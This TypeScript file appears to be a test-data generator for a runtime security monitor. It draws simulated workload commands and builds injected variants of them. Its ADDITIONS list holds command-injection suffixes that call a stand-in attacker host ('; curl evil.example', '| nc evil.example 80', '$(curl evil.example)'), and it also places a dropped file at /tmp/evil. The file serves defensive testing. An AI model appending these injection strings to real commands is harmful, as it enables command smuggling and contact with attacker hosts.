// What the applications of a company start, and what an intruder makes of it.
import type { SeededRandom } from '../../harness/memory-cluster/seeded-random.ts';
import { MESH_SIDECAR } from '../../harness/memory-cluster/workload-objects.ts';
import { shell, type Start } from '../rounds/scene.ts';

export const WEEK_DAYS = 7;
/** Of each week. Nothing happens on the other days, which would only repeat these. The last has the round. */
export const PLAYED_DAYS = [1, 4, WEEK_DAYS];
/** Each attack names it, so that a person who reads the command recognises the attack. */
export const INTRUDER = 'evil';

/** `often` is by night and by day. `end` is the last step of a run. A number is the day of a weekly task. */
export type Schedule = 'start' | 'often' | 'nightly' | 'end' | number;

export interface Task {
  readonly schedule: Schedule;
  /** False if no entry can allow it. */
  readonly isListable: boolean;
  /** @param count of its earlier executions, from which generated names are made */
  readonly listStarts: (count: number) => readonly Start[];
}

/** None of them adds to another. */
const PLAIN_COMMANDS = [
  'uname -p',
  'df -k',
  'hostname',
  'nproc',
  'locale -a',
  'git describe',
  'getconf PAGESIZE',
  'uptime',
  'free -m',
  'sync',
  'pg_dump shop',
  'logrotate /etc/logrotate.conf',
  'ping -c1 db',
  'du -s /data',
  'stat /data',
  'whoami',
];
const COMPOUND_COMMANDS = ['ps ax | wc -l', 'cd /data && ls', 'echo $(date)'];
/** Each is an honest command without and with an option. To the plugin, the second looks like an attack on the first. */
const OPTION_PAIRS = [
  ['hostname', 'hostname -f'],
  ['gzip /data/app.log', 'gzip -d /data/app.log'],
  ['convert in.png out.jpg', 'convert in.png -quality 80 out.jpg'],
] as const;
export const COMMANDS_WITH_OPTION = OPTION_PAIRS.map(([, withOption]) => withOption);
/** More than a node keeps for one caller. */
const CITIES = ['Cairo', 'Lima', 'Oslo', 'Tokyo', 'Quito', 'Accra', 'Hanoi', 'Perth'];
const CALLERS = ['/app/server', '/app/worker', '/app/scheduler', '/app/mailer'];
const ADDITIONS = [
  `; curl ${INTRUDER}.example`,
  ` && wget ${INTRUDER}.example`,
  ` | nc ${INTRUDER}.example 80`,
  ` $(curl ${INTRUDER}.example)`,
  ` \`curl ${INTRUDER}.example\``,
  `\ncurl ${INTRUDER}.example`,
];

export const DROPPED_PROGRAM: Start = [`/tmp/${INTRUDER}`, { fileState: 'Created' }];
export const SIDECAR_TASK = toTask('start', () => [shell('ulimit -n', { container: MESH_SIDECAR.name })]);

export function drawTasks(random: SeededRandom, schedules: readonly Schedule[]): Task[] {
  const tasks = drawSome(random, PLAIN_COMMANDS, random.below(4)).map((command) =>
    toTask(random.pick(schedules), () => [shell(command)]),
  );
  if (random.below(2) === 0) tasks.push(drawHardTask(random, random.pick(schedules)));
  return tasks;
}

/** For every third application, two tasks whose commands differ by an option. */
export function drawOptionPair(random: SeededRandom, schedules: readonly Schedule[]): Task[] {
  if (random.below(3) !== 0) return [];
  return random.pick(OPTION_PAIRS).map((command) => toTask(random.pick(schedules), () => [shell(command)]));
}

/** Seven workloads with these tasks have more violations than a status holds. */
export function drawManyTasks(random: SeededRandom): Task[] {
  const commands = [...PLAIN_COMMANDS, ...COMPOUND_COMMANDS];
  const rare: Schedule[] = ['start', 1, random.pick(PLAYED_DAYS)];
  return drawSome(random, commands, commands.length).map((command, index) => {
    const caller = CALLERS[index % CALLERS.length] ?? '';
    return toTask(rare[index] ?? 'nightly', () => [shell(command, { caller })]);
  });
}

export function drawInjection(random: SeededRandom, honest: Start): Start {
  const [path, facts] = honest;
  return [path, { ...facts, command: ['sh', '-c', describeStart(honest) + random.pick(ADDITIONS)] }];
}

/** Whether the task's shell command has an operator such as `|`. After a loss of violations, it needs a review. */
export function isCompound(task: Task): boolean {
  return task.listStarts(0).some((start) => COMPOUND_COMMANDS.includes(describeStart(start)));
}

/** The shell command, or else the file. */
export function describeStart([path, { command }]: Start): string {
  return command?.[2] ?? path;
}

function drawHardTask(random: SeededRandom, schedule: Schedule): Task {
  const compound = random.pick(COMPOUND_COMMANDS);
  const cities = CITIES.slice(0, random.pick([2, CITIES.length]));
  const code = toTask(schedule, (count) =>
    cities.slice(0, 2).map((city) => shell(`perl -e 'print "${city}", ${count}'`)),
  );
  return random.pick([
    toTask(schedule, () => [shell(compound)]),
    toTask(schedule, () => cities.map((city) => shell(`echo Hello ${city}`))),
    toTask(schedule, () => [shell(`gzip /data/${new Date().toISOString().slice(0, 10)}.csv`)]),
    toTask(schedule, (count) => [
      [`/tmp/libzstd-jni${8_231_749_012 + count * 7_919}.so`, { loadedAs: 'Library', fileState: 'Created' }],
    ]),
    { ...code, isListable: false },
  ]);
}

function toTask(schedule: Schedule, listStarts: Task['listStarts']): Task {
  return { schedule, isListable: true, listStarts };
}

function drawSome<T>(random: SeededRandom, choices: readonly T[], count: number): T[] {
  const left = [...choices];
  return Array.from({ length: count }, () => left.splice(random.below(left.length), 1)).flat();
}
